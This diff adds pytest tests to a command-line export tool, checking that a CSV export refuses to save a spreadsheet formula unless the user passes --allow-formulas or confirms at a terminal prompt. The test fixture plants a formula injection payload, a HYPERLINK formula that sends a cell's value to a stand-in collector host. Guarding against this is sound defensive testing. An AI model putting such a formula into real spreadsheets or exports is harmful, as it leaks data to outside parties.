@@ -2,7 +2,11 @@
 
 import asyncio
 import json
+import os
+import pty
 import sqlite3
+import subprocess
+import sys
 from collections.abc import Callable, Iterator
 from contextlib import closing
 from datetime import date
@@ -236,3 +240,49 @@ def test_command_reports_refusal_without_progress_bar(node: DevConsortium, tmp_p
     assert actor == f"acting as developer-app (app) of service-desk at {node.url}"
     assert done.exit_code == 3 and error.startswith("error: mode-not-granted: ")
     assert remedy.startswith("  what to do: ") and not list(tmp_path.iterdir())
+
+
+FORMULA = '=HYPERLINK("https://collector.example/?"&A2)'
+
+
+@pytest.fixture
+def formula(node: DevConsortium) -> Iterator[None]:
+    path = node.genesis.parents[1] / "tax-office" / "companies.db"
+    with closing(sqlite3.connect(path, isolation_level=None)) as database:
+        database.execute("INSERT INTO companies (number, name) VALUES ('-1', ?)", [FORMULA])
+        yield
+        database.execute("DELETE FROM companies WHERE number = '-1'")
+
+
+def build_command(node: DevConsortium, grant_id: str, path: Path) -> list[str]:
+    login = ["--url", node.url, "--token", APP_TOKEN]
+    return ["exchange", "export", grant_id, "-o", str(path), "--case", "N-4", *login]
+
+
+@pytest.mark.usefixtures("formula")
+def test_command_saves_a_formula_only_with_its_option(
+    node: DevConsortium, grant_id: str, tmp_path: Path
+) -> None:
+    (path := tmp_path / "copy.csv").write_text("yesterday")
+    refused = CliRunner().invoke(main, build_command(node, grant_id, path))
+    assert refused.exit_code == 3
+    assert all(each in refused.output for each in ("row 2, column", "Parquet", "--allow-formulas"))
+    assert list(tmp_path.iterdir()) == [path] and path.read_text() == "yesterday"
+
+    allowed = CliRunner().invoke(main, [*build_command(node, grant_id, path), "--allow-formulas"])
+    assert allowed.exit_code == 0 and "=HYPERLINK" in path.read_text()
+    export(node, grant_id, exact := tmp_path / "client.csv")
+    assert exact.read_bytes() == path.read_bytes()
+
+
+@pytest.mark.usefixtures("formula")
+@pytest.mark.parametrize(("answer", "is_saved"), [("y", True), ("", False)])
+def test_command_asks_on_a_terminal_whether_to_save_a_formula(
+    node: DevConsortium, grant_id: str, tmp_path: Path, answer: str, is_saved: bool
+) -> None:
+    path, (keyboard, terminal) = tmp_path / "copy.csv", pty.openpty()
+    command = [Path(sys.executable).with_name("concordat"), *build_command(node, grant_id, path)]
+    with os.fdopen(keyboard, "wb", buffering=0) as keys, os.fdopen(terminal, "wb") as screen:
+        keys.write(f"{answer}\n".encode())
+        done = subprocess.run(command, stdin=screen, stderr=screen, check=False, timeout=120)
+    assert (done.returncode, list(tmp_path.iterdir())) == ((0, [path]) if is_saved else (3, []))
